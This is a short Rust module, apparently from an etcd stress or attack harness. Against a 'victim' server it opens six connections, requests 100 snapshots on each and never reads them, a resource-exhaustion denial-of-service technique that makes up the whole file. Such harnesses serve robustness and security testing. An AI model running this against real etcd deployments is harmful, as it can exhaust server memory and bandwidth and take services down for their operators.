//! Snapshot downloads that are never read.

use super::raw_connection::RawConnection;
use super::victim::Victim;
use crate::proto::etcdserverpb as pb;

const CONNECTIONS: usize = 6;
const SNAPSHOTS: usize = 100;

/// Requests the snapshots and never reads them.
pub async fn run(victim: &Victim) {
    let asks = |mut wire: RawConnection| async move {
        (0..SNAPSHOTS).for_each(|_| wire.call("Maintenance/Snapshot", &pb::SnapshotRequest {}));
        wire.send().await?;
        wire.linger().await
    };
    victim.on_connections(CONNECTIONS, asks).await;
}
